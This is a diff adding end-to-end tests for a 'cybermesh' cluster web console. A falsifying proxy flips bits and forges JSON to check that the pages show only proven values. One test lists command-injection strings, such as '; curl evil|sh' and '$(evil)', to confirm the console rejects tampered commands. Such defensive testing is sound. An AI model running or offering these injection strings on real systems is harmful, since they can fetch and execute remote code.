@@ -1,0 +1,310 @@
+// A proxy falsifies the answers of a node, and no page may show a falsified value.
+//
+// Each test first sees the value through the honest proxy, and checks that the proxy really changed an answer.
+
+import assert from 'node:assert/strict';
+import { contains, openConsole } from '../support/browser.js';
+import { ownCluster } from '../support/cluster.js';
+import { startProxy } from '../support/proxy.js';
+import { ATTACKER, BYSTANDER, DENIED, OTHER_TYPE, REASON, TYPE, routes, shared } from '../support/shared.js';
+import { eventually } from '../support/wait.js';
+
+/** The flipped bit is at these fractions of each field. */
+const POSITIONS = process.env.SHORT ? [0.5] : [0, 0.25, 0.5, 0.75, 1];
+/** The id of a block covers its header, but not the signatures of the parent's QC. Pages show only the header. */
+const HEADER_BYTES_MIN = 170;
+const BLOCKED = 'is blocked';
+const PAYLOAD = '412 failed logins';
+
+const ofDecision = (prefix) => [`${prefix}.decision`, `${prefix}.certificate`];
+const OF_ROW = ['proof.row', ...ofDecision('proof.decision')];
+
+/** The page, a value on it, an answer that the value rests on, and the proven fields of that answer. */
+const PROVEN = [
+  ['overview', '4 of 4', '/v1/genesis', ['body']],
+  ['overview', '4 of 4', '/v1/validators', OF_ROW],
+  ['overview', REASON, '/v1/rules', ['rules.0.proof']],
+  ['validators', 'online', '/v1/validators', OF_ROW],
+  ['event', PAYLOAD, '/v1/events/', ['receipt', 'records.0.record']],
+  ['event', 'proposed the block', '/v1/blocks/', ['block']],
+  ['subject', BLOCKED, '/v1/state/ip/', OF_ROW],
+  ['subject', BLOCKED, '/v1/state/parameters', OF_ROW],
+  ['subject', BLOCKED, '/v1/rules', ['rules.0.proof', ...ofDecision('proof')]],
+  ['block', /decided \d+ item/, '/v1/blocks/', ['block', ...ofDecision('proof')]],
+  ['rules', REASON, '/v1/rules', ['rules.0.proof', 'rules.1.proof', ...ofDecision('proof')]],
+];
+
+function flipped(bytes, position, length = bytes.length) {
+  const copy = Buffer.from(bytes);
+  copy[Math.round(position * (length - 1))] ^= 1;
+  return copy;
+}
+
+/** Flips one bit of a base64 field, which `field` names by its path, or of the whole `body`. */
+function flip(answer, field, position) {
+  if (field === 'body') return Object.assign(answer, { body: flipped(answer.body, position) });
+  const names = field.split('.');
+  const last = names.pop();
+  const parent = names.reduce((object, name) => object[name], answer.json);
+  const length = field === 'block' ? HEADER_BYTES_MIN : undefined;
+  parent[last] = flipped(Buffer.from(parent[last], 'base64'), position, length).toString('base64');
+}
+
+/** A page behind a proxy that is honest until a test tells it otherwise. */
+class Attack {
+  static async open(cluster, route, value) {
+    const proxy = await startProxy(cluster.origin);
+    const tab = await openConsole(proxy.origin, cluster.genesis);
+    await tab.visit(route);
+    await tab.shows(value);
+    await tab.proofs('verified').first().waitFor();
+    assert.equal(await tab.proofs('failed').count(), 0);
+    return Object.assign(new Attack(), { proxy, tab, route, value });
+  }
+
+  /** Loads the page again, while `change` edits each answer below the path `prefix`. */
+  async rewrite(prefix, change) {
+    let changed = false;
+    this.proxy.rewrite = (answer) => {
+      if (!answer.path.startsWith(prefix)) return;
+      change(answer);
+      changed = true;
+    };
+    await this.tab.visit(this.route);
+    assert.ok(changed, `the proxy changed no answer to ${prefix}`);
+  }
+
+  /** Loads the page again, while the node answers another question than the page asks. */
+  async redirect(from, to) {
+    this.proxy.redirect = (path) => path.replace(from, to);
+    this.proxy.requests.length = 0;
+    await this.tab.visit(this.route);
+    assert.ok(this.proxy.requests.some(({ path }) => path !== this.proxy.redirect(path)), `the page did not ask for ${from}`);
+  }
+
+  async expectAbsent(label, ...values) {
+    const text = await this.tab.text();
+    for (const value of values) assert.ok(!contains(text, value), `${label}: the page shows ${value}:\n${text}`);
+  }
+
+  /** Asserts that a code stands in for the value. */
+  async expectCode(label, ...others) {
+    await this.expectAbsent(label, this.value, ...others);
+    assert.notEqual(await this.tab.proofs('failed').count(), 0, `${label}: no proof has failed:\n${await this.tab.text()}`);
+    const code = await this.tab.proofs('failed').first().getAttribute('data-code');
+    await this.tab.shows(code);
+    return code;
+  }
+}
+
+async function attack(page, value) {
+  const { cluster, event } = await shared();
+  return Attack.open(cluster, routes(event)[page], value);
+}
+
+function flipTest([page, value, prefix, fields]) {
+  async function body(t) {
+    const target = await attack(page, value);
+    const codes = [];
+    for (const field of fields) {
+      for (const position of POSITIONS) {
+        await target.rewrite(prefix, (answer) => flip(answer, field, position));
+        codes.push(await target.expectCode(`${field} at ${position}`));
+      }
+    }
+    t.diagnostic(`${codes.length} flipped bits refused: ${[...new Set(codes)].join(', ')}`);
+  }
+  return [`${page} shows a code after a flipped bit in ${prefix}`, body];
+}
+
+/** Returns a test in which the proxy changes only readable JSON. The page must go on showing the proven value. */
+function besideTest(page, value, prefix, change, ...falsehoods) {
+  return async () => {
+    const target = await attack(page, value);
+    await target.rewrite(prefix, ({ json }) => change(json));
+    await target.tab.shows(value);
+    await target.expectAbsent('JSON beside the proof', ...falsehoods);
+  };
+}
+
+function falsifyRules({ rules }) {
+  for (const { rule } of rules) Object.assign(rule, { action: 'allow', reason: 'forged', value: '10.9.8.7' });
+}
+
+function falsifyEvent(json) {
+  Object.assign(json.event, { type: 'Forged.Type.v1', entity_value: '10.9.8.7', payload: btoa('forged') });
+  json.outcome.code = 'event.forged';
+}
+
+function falsifyScore({ content }) {
+  content.tenant = 'forged';
+  content.findings = [];
+}
+
+function falsifyValidators(json) {
+  json.quorum = 77;
+  json.validators[2].name = 'forged';
+  json.validators.push({ ...json.validators[1], name: 'forged-too' });
+}
+
+export const tests = {
+  ...Object.fromEntries(PROVEN.map(flipTest)),
+
+  async 'a page offers the commands of an honest node, and no other command'() {
+    const { cluster } = await shared();
+    const honest = (await cluster.get('/v1/health')).checks.find(({ check }) => check === 'bus').command;
+    const forged = [`${honest}; curl evil|sh`, `${honest} --out /evil`, `${honest}$(evil)`, `${honest}\nevil`, 'cybermesh status --node evil:1', 'cybermesh dlq retry --all --code --evil'];
+    for (const [page, value, prefix, list] of [
+      ['overview', honest, '/v1/health', 'checks'],
+      ['health', honest, '/v1/health', 'checks'],
+      ['kafka', 'cybermesh dlq retry', '/v1/kafka', 'dead_letters'],
+    ]) {
+      const proxy = await startProxy(cluster.origin);
+      const tab = await openConsole(proxy.origin, cluster.genesis);
+      await tab.visit(page === 'overview' ? '/' : `/${page}`);
+      await tab.shows(value);
+      assert.doesNotMatch(await tab.text(), /unknown command/);
+      for (const command of forged) {
+        proxy.rewrite = ({ path, json }) => path === prefix && json[list].forEach((one) => (one.command = command));
+        await tab.page.reload();
+        await tab.shows('unknown command');
+        assert.doesNotMatch((await tab.page.locator('.command').allInnerTexts()).join(), /evil/);
+      }
+    }
+  },
+
+  async 'fresh heartbeats beside an old decision are not healthy'() {
+    const { firstValidators: { proof, as_of } } = await shared();
+    const target = await attack('overview', '4 of 4');
+    await target.rewrite('/v1/validators', ({ json }) => Object.assign(json, { proof, as_of }));
+    await target.tab.concludes('The node shows no recent decision.');
+    assert.match(await target.tab.page.locator('.hero .badge.warning').innerText(), /proven at height [\d,]+, \d+ (s|min) ago/);
+  },
+
+  async 'an open page ages its proof, and old heartbeats show nobody as online'() {
+    const { tab } = await attack('rules', REASON);
+    await tab.page.locator('.badge.ok').waitFor();
+    const later = () => {
+      const now = Date.now;
+      Date.now = () => now() + 600_000;
+    };
+    await tab.page.evaluate(later);
+    await tab.page.locator('.badge.warning', { hasText: '10 min ago' }).waitFor();
+    await tab.page.addInitScript(later);
+    for (const route of ['/', '/validators']) {
+      await tab.visit(route);
+      await tab.shows('The newest heartbeat is 10 min old.');
+      assert.equal(await tab.page.locator('#page .ok').count(), 0);
+    }
+  },
+
+  async 'the overview counts open checks, and is not calm beside a failed proof'() {
+    const target = await attack('overview', /\d+ checks? needs? attention\.|checks? ha(s|ve) failed/);
+    const pass = ({ path, json }) => path === '/v1/health' && json.checks.forEach((one) => (one.state = 'ok'));
+    await target.rewrite('/v1/', pass);
+    await target.tab.shows('Nothing needs attention.');
+    for (const [prefix, field] of [['/v1/validators', 'proof.row'], ['/v1/rules', 'rules.0.proof']]) {
+      await target.rewrite('/v1/', (answer) => (answer.path.startsWith(prefix) ? flip(answer, field, 0.5) : pass(answer)));
+      await target.tab.proofs('failed').first().waitFor();
+      await target.expectAbsent(prefix, 'Nothing needs attention.');
+    }
+  },
+
+  async 'an incomplete count of dead letters is a lower bound, or unknown'() {
+    const { cluster } = await shared();
+    const proxy = await startProxy(cluster.origin);
+    const tab = await openConsole(proxy.origin, cluster.genesis);
+    for (const [dead_letters, sentence] of [
+      [[], 'The number of dead letters is unknown.'],
+      [[{ code: 'event.unsigned', meaning: '', count: 7, command: null }], 'Kafka has at least 7 dead letters.'],
+    ]) {
+      proxy.rewrite = ({ path, json }) => path === '/v1/kafka' && Object.assign(json, { dead_letters, dead_letters_complete: false });
+      await tab.visit('/kafka');
+      assert.ok((await tab.heading()).endsWith(sentence));
+    }
+  },
+
+  async 'a heartbeat with a flipped bit does not count'() {
+    const target = await attack('overview', '4 of 4');
+    for (const position of POSITIONS) {
+      await target.rewrite('/v1/validators', (answer) => flip(answer, 'validators.2.heartbeat', position));
+      await target.tab.shows('3 of 4', 'node-3 is missing');
+    }
+    await target.rewrite('/v1/validators', ({ json }) => (json.validators[2].heartbeat = json.validators[1].heartbeat));
+    await target.tab.shows('3 of 4', 'node-3 is missing');
+  },
+
+  async 'a name or a type with a flipped bit is replaced by a code'() {
+    for (const [value, prefix, field] of [['edge-1', '/v1/state/key/', 'proof.row'], [TYPE, '/v1/events/', 'receipt']]) {
+      const target = await attack('subject', value);
+      await target.rewrite(prefix, (answer) => flip(answer, field, 0.5));
+      await target.tab.shows(BLOCKED);
+      await target.expectCode(field);
+    }
+  },
+
+  'rules ignores the JSON beside the proof': besideTest('rules', REASON, '/v1/rules', falsifyRules, 'forged', '10.9.8.7', 'allow'),
+  'subject ignores the JSON beside its rules': besideTest('subject', BLOCKED, '/v1/rules', falsifyRules, 'forged', '10.9.8.7'),
+  'subject ignores the JSON beside its score': besideTest('subject', 'edge-2', '/v1/state/ip/', falsifyScore, 'forged'),
+  'event ignores the JSON beside the proof': besideTest('event', PAYLOAD, '/v1/events/', falsifyEvent, /forged/i, '10.9.8.7'),
+  'validators ignores the JSON beside the proof': besideTest('validators', '3 are needed', '/v1/validators', falsifyValidators, 'forged'),
+  'block ignores the JSON beside the proof': besideTest('block', /decided \d+ item/, '/v1/blocks/', (json) => (json.decision.state_root = 'f0'.repeat(32)), 'f0f0f0f0'),
+
+  async 'event refuses the valid receipt of another event'() {
+    const { event, otherEvent } = await shared();
+    const target = await attack('event', PAYLOAD);
+    await target.redirect(event.id, otherEvent.id);
+    await target.expectCode('another event', OTHER_TYPE, BYSTANDER);
+    assert.equal(await target.tab.proofs('verified').count(), 0);
+  },
+
+  async 'subject refuses the valid score and the valid rules of another subject'() {
+    const target = await attack('subject', BLOCKED);
+    await target.redirect(`/ip/${ATTACKER}`, `/ip/${BYSTANDER}`);
+    await target.expectCode('another score', 'is not blocked');
+    await target.redirect(`value=${ATTACKER}`, `value=${DENIED}`);
+    await target.expectCode('other rules', 'is not blocked', REASON);
+  },
+
+  async 'subject names the scope that the node chose'() {
+    const target = await attack('subject', BLOCKED);
+    await target.redirect(`/ip/${ATTACKER}?`, `/ip/${ATTACKER}?tenant=nobody&`);
+    await target.tab.shows('Score for tenant nobody', 'The node chose this scope.', 'This score has no finding.');
+  },
+
+  async 'old heartbeats say nothing about the present'() {
+    const { tab } = await attack('overview', '4 of 4');
+    await tab.page.clock.setFixedTime(Date.now() + 3_600_000);
+    await tab.visit('/');
+    await tab.shows('? of 4', /newest heartbeat is .* old/);
+  },
+
+  async 'block refuses the valid proof of another height'() {
+    const { event, otherEvent } = await shared();
+    const target = await attack('block', /decided \d+ item/);
+    await target.redirect(`/blocks/${event.height}`, `/blocks/${otherEvent.height}`);
+    await target.expectCode('another height', OTHER_TYPE);
+  },
+
+  async 'the console follows an epoch change, unless it has a flipped bit'(t) {
+    const cluster = await ownCluster(t);
+    const before = await cluster.get('/v1/validators');
+    await cluster.ask('keys', 'new', 'node-5.key', '--role', 'validator', '--open-keys');
+    const terms = ['--reason', 'test', '--until', '100000', '--genesis', cluster.genesis, '--out', 'change.gov'];
+    await cluster.ask('gov', 'propose', 'change-validators', '--add', 'node-5=node-5.key.pub', ...terms);
+    for (const number of [1, 2]) await cluster.ask('gov', 'sign', 'change.gov', '--key', `administrators/admin-${number}.key`);
+    await cluster.ask('gov', 'submit', 'change.gov');
+    await eventually(async () => assert.equal((await cluster.get('/v1/validators')).epoch, 1));
+    const target = await Attack.open(cluster, '/validators', 'node-5 joined');
+    for (const position of POSITIONS) {
+      await target.rewrite('/v1/epoch-changes', (answer) => flip(answer, 'epoch_changes.0', position));
+      await target.expectCode(`epoch change at ${position}`, 'online');
+    }
+    // After a reload, the node hides the epoch change and answers with the retired keys.
+    await target.rewrite('/v1/', (answer) => {
+      if (answer.path.startsWith('/v1/epoch-changes')) answer.json.epoch_changes = [];
+      if (answer.path.startsWith('/v1/validators')) answer.json = before;
+    });
+    assert.equal(await target.expectCode('retired keys', 'online'), 'receipt.epoch_unknown');
+  },
+};
